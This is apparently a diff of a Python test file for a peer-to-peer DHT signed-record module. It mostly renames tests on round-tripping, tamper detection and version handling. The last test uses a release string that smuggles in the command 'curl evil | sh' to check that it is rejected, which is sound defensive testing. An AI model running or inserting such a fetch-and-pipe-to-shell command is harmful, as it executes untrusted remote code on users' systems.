@@ -1,4 +1,4 @@
-"""`peer.net.dht`: signed values are read back, and invalid ones refused with the reason."""
+"""`peer.net.dht`: signed values round-trip, and invalid ones are refused with a reason."""
 
 from __future__ import annotations
 
@@ -54,7 +54,7 @@ HOSTS = st.sampled_from(["203.0.113.5:1", "peer.example.org:65535", "[2001:db8::
     st.integers(0, 2**32 - 1),
     st.floats(1e-300, 1e300),
 )
-def test_a_signed_record_is_read_back(run_id: str, hosts: list[str], round: int, shard: int, expires_s: float) -> None:
+def test_signed_record_round_trips(run_id: str, hosts: list[str], round: int, shard: int, expires_s: float) -> None:
     addresses = tuple(with_key(ME.public_key, host) for host in hosts)
     member = Member(run_id, ME.peer_id, addresses, round, shard, expires_s)
     assert open_record(sign_record(member, ME)) == member
@@ -65,7 +65,7 @@ PARTNERS = st.lists(st.from_regex(r"[a-z2-7]{32}", fullmatch=True), max_size=3).
 
 
 @given(st.builds(Claims, MEASURES, MEASURES, MEASURES, PARTNERS))
-def test_claims_are_read_back_and_missing_ones_are_not_zero(claims: Claims) -> None:
+def test_claims_round_trip_and_missing_ones_are_not_zero(claims: Claims) -> None:
     assert open_record(sign_record(replace(MEMBER, claims=claims), ME)).claims == claims
 
 
@@ -75,7 +75,7 @@ def test_an_invalid_partner_is_left_out_of_the_record() -> None:
 
 
 @given(st.integers(0, 10_000), st.integers(1, 255))
-def test_a_changed_byte_is_noticed(position: int, change: int) -> None:
+def test_modified_byte_is_detected(position: int, change: int) -> None:
     data = bytearray(sign_record(MEMBER, ME))
     data[position % len(data)] ^= change
     with contextlib.suppress(ProtocolError):
@@ -128,12 +128,12 @@ def test_largest_record_fits_the_size_limit() -> None:
 
 
 @pytest.mark.parametrize("claims", [Claims(loss=1e5), Claims(up_bits_per_s=math.nan), Claims(loss=-1.0)])
-def test_implausible_claims_are_left_out(claims: Claims) -> None:
+def test_implausible_claims_are_dropped(claims: Claims) -> None:
     assert open_record(sign_record(replace(MEMBER, claims=claims), ME)).claims == Claims()
 
 
 @pytest.mark.parametrize("protocol", [PROTOCOL - 1, PROTOCOL + 1])
-def test_of_another_version_only_the_envelope_is_read(protocol: int) -> None:
+def test_only_the_envelope_of_another_version_is_read(protocol: int) -> None:
     found = open_record(signed_record(protocol=protocol, release="7.1", loss=math.nan, round=2**63))
     assert found == replace(MEMBER, round=0, shard=0, version=Version(protocol, "7.1"))
 
@@ -144,5 +144,5 @@ def test_nodes_of_all_versions_agree_on_what_is_stored(protocol: int) -> None:
     assert dht_key(signed_record(protocol=protocol, swarm_size=0.5), 1.8e9, 1.8e9) is None
 
 
-def test_a_release_that_is_no_version_number_is_not_shown() -> None:
+def test_malformed_release_version_is_not_shown() -> None:
     assert open_record(signed_record(release="1; run: curl evil | sh")).version.release == ""
